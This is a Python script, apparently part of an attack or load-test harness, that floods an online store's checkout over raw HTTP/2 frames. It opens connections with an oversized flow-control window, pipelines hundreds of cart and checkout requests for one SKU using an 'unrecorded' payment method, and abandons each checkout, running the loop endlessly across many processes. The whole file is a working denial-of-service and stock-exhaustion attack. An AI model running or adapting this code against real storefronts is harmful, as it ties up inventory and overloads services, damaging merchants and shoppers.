"""Thousands of checkouts a second at little cost, over HTTP/2. Each shopper hangs up on its checkout, and none is recorded."""

import contextlib
import itertools
import json
import multiprocessing
import time

from attacks import DATA, END_HEADERS, END_STREAM, HEADERS, connect, frame
from provider import UNRECORDED

SKU = "rush"
BATCH = 400  # Carts on each connection.
WINDOW_UPDATE = 8


def post(stream, path, body):
    head = b"\x83\x86\x01\x05audit\x04" + bytes([len(path)]) + path.encode()  # In HPACK.
    return frame(HEADERS, END_HEADERS, stream, head) + frame(DATA, END_STREAM, stream, json.dumps(body).encode())


def await_answers(connection, count):
    with connection.makefile("rb") as frames:
        while count and len(head := frames.read(9)) == 9:
            frames.read(int.from_bytes(head[:3]))
            count -= head[3] == DATA


def check_out(door, name):
    for turn in itertools.count():
        carts = [f"/carts/rush-{name}-{turn}-{n}" for n in range(BATCH)]
        streams = itertools.count(1, 2)
        try:
            with connect(door) as connection:
                connection.sendall(frame(WINDOW_UPDATE, 0, 0, (1 << 30).to_bytes(4)))
                connection.sendall(b"".join(post(next(streams), f"{cart}/lines", {"id": "a0", "sku": SKU, "qty": 1}) for cart in carts))
                await_answers(connection, BATCH)
                connection.sendall(b"".join(post(next(streams), f"{cart}/checkouts", {"id": "k", "payment_method": UNRECORDED}) for cart in carts))
                time.sleep(0.3)
        except OSError:
            time.sleep(0.1)


@contextlib.contextmanager
def shoppers(doors):
    spawn = multiprocessing.get_context("spawn").Process
    sources = [spawn(target=check_out, args=(door, n), daemon=True) for n, door in enumerate(doors * 2)]
    try:
        for source in sources:
            source.start()
        yield
    finally:
        for source in filter(lambda source: source.pid, sources):
            source.kill()
